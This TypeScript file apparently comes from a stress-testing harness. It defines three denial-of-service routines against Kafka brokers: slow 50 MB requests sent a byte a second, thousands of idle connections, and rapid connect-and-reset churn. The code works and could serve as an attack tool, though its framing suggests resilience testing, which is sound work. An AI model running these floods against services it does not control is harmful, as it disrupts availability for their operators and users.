import { setTimeout as sleep } from "node:timers/promises";
import { type Attack, isOver, leftMs } from "../attack.ts";
import { openSockets, RawSocket, stillOpen } from "./raw-socket.ts";
import { apiVersionsRequest, lengthOf } from "./requests.ts";

// Connections in numbers, each of which does next to nothing.

export const slowRequests: Attack = {
  name: "kafka-slow",
  what: "200 connections that send a request of 50 MB, a byte a second",
  strike: async (target) => {
    const sockets = await openSockets(target.client, 200);
    for (const socket of sockets) void socket.write(lengthOf(50_000_000));
    while (!isOver(target)) {
      for (const socket of sockets) void socket.write(Buffer.of(0));
      await sleep(Math.min(1_000, leftMs(target)));
    }
    return stillOpen(sockets);
  },
};

export const idleClients: Attack = {
  name: "kafka-idle",
  what: "2,000 connections that ask for the versions and then nothing",
  strike: async (target) => {
    const sockets: RawSocket[] = [];
    while (sockets.length < 2_000 && !isOver(target)) {
      const opened = await openSockets(target.client, 100);
      for (const socket of opened) void socket.write(apiVersionsRequest);
      sockets.push(...opened);
    }
    await sleep(leftMs(target));
    const answered = sockets.filter(({ receivedBytes }) => receivedBytes > 0).length;
    const open = sockets.filter(({ isOpen }) => isOpen).length;
    return `${open} of ${sockets.length} open, ${answered} were answered`;
  },
};

const comingPerSecond = 500;
const periodMs = 20;

export const comingAndGoing: Attack = {
  name: "kafka-churn",
  what: `${comingPerSecond} connections a second that ask for the versions and leave`,
  strike: async (target) => {
    let [opened, answered] = [0, 0];
    const visit = async (): Promise<void> => {
      const socket = await RawSocket.open(target.client);
      if (socket === null) return;
      opened++;
      await socket.write(apiVersionsRequest);
      for (let looks = 0; looks < 100 && socket.receivedBytes === 0; looks++) await sleep(10);
      if (socket.receivedBytes > 0) answered++;
      socket.reset(); // or the attacker has no ports left after a minute
    };
    const visits: Promise<void>[] = [];
    for (const startMs = Date.now(); !isOver(target); await sleep(periodMs)) {
      const due = ((Date.now() - startMs) / 1_000) * comingPerSecond;
      while (visits.length < due) visits.push(visit());
    }
    await Promise.all(visits);
    return `${opened} opened, ${answered} answered`;
  },
};

export const crowdAttacks: readonly Attack[] = [slowRequests, idleClients, comingAndGoing];
